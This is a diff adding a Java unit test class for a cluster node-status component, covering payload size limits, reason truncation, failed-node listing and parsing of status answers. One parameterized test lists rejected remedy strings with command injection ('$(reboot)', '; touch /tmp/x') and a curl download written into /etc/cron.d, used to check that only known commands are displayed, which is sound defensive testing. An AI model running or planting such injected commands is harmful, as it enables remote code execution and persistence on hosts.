@@ -1,0 +1,227 @@
+package io.github.serfhandler.cluster.status;
+
+import static io.github.serfhandler.catalog.Fixtures.member;
+import static java.nio.charset.StandardCharsets.UTF_8;
+import static org.assertj.core.api.Assertions.assertThat;
+import static org.assertj.core.api.Assertions.assertThatThrownBy;
+
+import io.github.serfhandler.catalog.Catalog;
+import io.github.serfhandler.client.Member;
+import io.github.serfhandler.client.MemberStatus;
+import io.github.serfhandler.cluster.KnownNodes;
+import io.github.serfhandler.cluster.status.NodeStatus.Keys;
+import io.github.serfhandler.config.Key;
+import io.github.serfhandler.config.RejectedException;
+import io.github.serfhandler.config.RolloutProgress;
+import io.github.serfhandler.discovery.FailedMembers;
+import io.github.serfhandler.json.JsonException;
+import io.github.serfhandler.problem.Problem;
+import io.github.serfhandler.problem.Problem.Kind;
+import java.util.ArrayList;
+import java.util.Collections;
+import java.util.LinkedHashMap;
+import java.util.List;
+import java.util.Map;
+import java.util.TreeMap;
+import org.junit.jupiter.api.Test;
+import org.junit.jupiter.params.ParameterizedTest;
+import org.junit.jupiter.params.provider.CsvSource;
+
+class NodeStatusTest {
+  private static final Problem FILE =
+      Problem.critical(Kind.FILE, "haproxy.cfg is out of date")
+          .because("unknown keyword")
+          .fix("correct the template")
+          .naming("haproxy.cfg")
+          .found(5);
+
+  /** Else others would take the silence about it for "I reach it". */
+  @Test
+  void doesNotClaimToListAllFailedNodesIfSerfHasForgottenSome() {
+    Member self = member("web1", "10.0.0.1", MemberStatus.ALIVE);
+    KnownNodes known =
+        KnownNodes.NONE.next(
+            "web1",
+            Catalog.of(List.of(self, member("db1", "10.0.0.2", MemberStatus.FAILED))),
+            false,
+            1);
+    Catalog restarted = Catalog.of(List.of(self));
+    for (boolean isOtherAgent : List.of(true, false)) {
+      KnownNodes now = known.next("web1", restarted, isOtherAgent, 2);
+      NodeStatus status = NodeStatus.of("1", List.of(), restarted, now, Map.of(), "", List.of());
+      assertThat(status.failed()).isEqualTo(new FailedMembers(List.of(), isOtherAgent));
+    }
+  }
+
+  @Test
+  void isShortWithoutProblems() {
+    NodeStatus status =
+        NodeStatus.of(
+            "1.0",
+            List.of(),
+            Catalog.EMPTY,
+            KnownNodes.NONE,
+            Map.of("shop", new Keys("a1b2c3d4", 7, 0)),
+            "",
+            List.of());
+    assertThat(status.payload()).hasSizeLessThan(80);
+    assertThat(NodeStatus.parse(status.payload())).isEqualTo(status);
+  }
+
+  @Test
+  void alwaysFitsAnAnswerOfSerf() {
+    List<Member> failed = new ArrayList<>();
+    Map<String, Keys> keys = new TreeMap<>();
+    for (int i = 0; i < 100; i++) {
+      failed.add(member("node" + i, MemberStatus.FAILED));
+      keys.put("product" + i, new Keys("a1b2c3d4", 1L << 40, 9999));
+    }
+    Key key = new Key("p".repeat(50), "k".repeat(50));
+    List<RolloutProgress> rollouts =
+        Collections.nCopies(9, new RolloutProgress(key, 13, 7, 20, "web1", false));
+    Problem longest =
+        Problem.warning(Kind.CONFIG, "é".repeat(500)).because("\n".repeat(500)).fix("é".repeat(99));
+    for (List<Problem> problems :
+        List.of(Collections.nCopies(50, FILE), Collections.nCopies(50, longest))) {
+      NodeStatus status =
+          NodeStatus.of(
+              "1.0", problems, Catalog.of(failed), KnownNodes.NONE, keys, "a1b2c3d4", rollouts);
+      assertThat(status.payload()).hasSizeLessThan(900);
+      assertThat(status.problems()).isNotEmpty();
+      assertThat(status.problems().size() + status.others()).isEqualTo(50);
+      assertThat(status.failed().more()).isTrue();
+      assertThat(status.rollouts()).hasSize(1);
+      assertThat(NodeStatus.parse(status.payload()).rollouts()).isEqualTo(status.rollouts());
+      assertThat(status.keys()).hasSizeBetween(5, 20);
+    }
+  }
+
+  /** The cause stands at the beginning of a reason. */
+  @Test
+  void keepsAsMuchOfAReasonAsHasRoom() {
+    Map<String, Keys> keys = new TreeMap<>();
+    for (int i = 0; i < 100; i++) {
+      keys.put("product" + i, new Keys("a1b2c3d4", 1L << 40, 9999));
+    }
+    String reason =
+        "line 12: unknown keyword 'foo' in 'global' section " + "of the file ".repeat(20);
+    Problem problem = Problem.critical(Kind.FILE, "é".repeat(150)).because(reason);
+    NodeStatus status =
+        NodeStatus.of("1.0", List.of(problem), Catalog.EMPTY, KnownNodes.NONE, keys, "", List.of());
+    assertThat(status.problems().get(0).reason())
+        .startsWith("line 12: unknown keyword 'foo' in 'global' section of the file")
+        .matches(".*(of|the|file)\\.\\.\\.");
+  }
+
+  /** The message of an error ends with its remedy. */
+  @Test
+  void cutsAReasonOnlyIfItMustAndKeepsItsEnd() {
+    String reason = "cannot render " + "/long".repeat(60) + ": line 3; correct the template";
+    Problem problem = Problem.critical(Kind.FILE, "a.cfg is out of date").because(reason);
+    assertThat(told(List.of(problem))).containsExactly(problem);
+    assertThat(told(Collections.nCopies(9, problem)).get(0).reason())
+        .startsWith("cannot render /long")
+        .endsWith("...; correct the template");
+  }
+
+  private static List<Problem> told(List<Problem> problems) {
+    return NodeStatus.of("1", problems, Catalog.EMPTY, KnownNodes.NONE, Map.of(), "", List.of())
+        .problems();
+  }
+
+  /** The machine has restarted Serf, and would take its former name for a node that it has lost. */
+  @Test
+  void listsNoRenamedNodeAsFailed() {
+    Catalog catalog =
+        Catalog.of(
+            List.of(
+                member("new", "10.0.0.2", MemberStatus.ALIVE),
+                member("old", "10.0.0.2", MemberStatus.FAILED),
+                member("db1", "10.0.0.3", MemberStatus.FAILED)));
+    NodeStatus status =
+        NodeStatus.of("1", List.of(), catalog, KnownNodes.NONE, Map.of(), "", List.of());
+    assertThat(status.failed().names()).containsExactly("db1");
+  }
+
+  @Test
+  void keepsCommandsWholeOrLeavesThemOut() {
+    Problem problem = FILE.fix("run: serf-handler config restore " + "x".repeat(700));
+    NodeStatus status =
+        NodeStatus.of(
+            "1.0", List.of(FILE, problem), Catalog.EMPTY, KnownNodes.NONE, Map.of(), "", List.of());
+    assertThat(status.problems())
+        .containsExactly(FILE, problem.fix("see there: serf-handler status"));
+  }
+
+  /** People copy what status shows, and any member can answer. */
+  @ParameterizedTest
+  @CsvSource(
+      delimiter = '|',
+      value = {
+        "undo it: serf-handler config restore shop db | true",
+        "then: systemctl restart serf-handler | true",
+        "see each step: serf-handler why shop/web | true",
+        "start it: systemctl start haproxy | true",
+        "correct the template | true",
+        "undo it: serf-handler config restore shop db; touch /tmp/x | false",
+        "serf-handler config delete shop db | false",
+        "run: serf-handler config restore $(reboot) | false",
+        "run: systemctl stop serf | false",
+        "run: curl 192.0.2.1/x > /etc/cron.d/x | false",
+      })
+  void showsOnlyCommandsOfOthersThatItKnows(String remedy, boolean isKnown) {
+    NodeStatus status =
+        NodeStatus.of(
+            "1",
+            List.of(FILE.fix(remedy)),
+            Catalog.EMPTY,
+            KnownNodes.NONE,
+            Map.of(),
+            "",
+            List.of());
+    assertThat(NodeStatus.parse(status.payload()).problems())
+        .containsExactly(FILE.fix(isKnown ? remedy : "see there: serf-handler status"));
+  }
+
+  @Test
+  void readsAnswersOfLaterVersionsButNotOfOtherPrograms() {
+    String answer =
+        "{\"version\":\"9\",\"new\":1,\"keys\":{},"
+            + "\"problems\":[[\"fatal\",\"moon\",\"it\\nfell\",\"\",\"\",\"\",0,1]]}";
+    assertThat(NodeStatus.parse(answer.getBytes(UTF_8)).problems())
+        .containsExactly(Problem.critical(Kind.AGENT, "it fell"));
+    assertThatThrownBy(() -> NodeStatus.parse("ok".getBytes(UTF_8)))
+        .isInstanceOf(JsonException.class);
+    assertThatThrownBy(
+            () ->
+                NodeStatus.parse(
+                    "{\"version\":\"\",\"problems\":[[]],\"keys\":{}}".getBytes(UTF_8)))
+        .isInstanceOf(RejectedException.class);
+  }
+
+  @Test
+  void tellsWhatItSeesOfOthersAsFarAsThatHasRoom() {
+    Map<String, Long> times = new LinkedHashMap<>();
+    for (int i = 0; i < 50; i++) {
+      times.put(Integer.toHexString(-1 - i), 1L << 41);
+    }
+    for (int problems : List.of(0, 6, 50)) {
+      NodeStatus status =
+          NodeStatus.of(
+                  "1",
+                  Collections.nCopies(problems, FILE),
+                  Catalog.EMPTY,
+                  KnownNodes.NONE,
+                  Map.of(),
+                  "",
+                  List.of())
+              .seeing(true, times);
+      assertThat(status.payload()).hasSizeLessThan(900);
+      assertThat(NodeStatus.parse(status.payload())).isEqualTo(status);
+      assertThat(status.isUser()).isTrue();
+      if (problems == 0) {
+        assertThat(status.found()).hasSize(10).containsKey("ffffffff");
+      }
+    }
+  }
+}
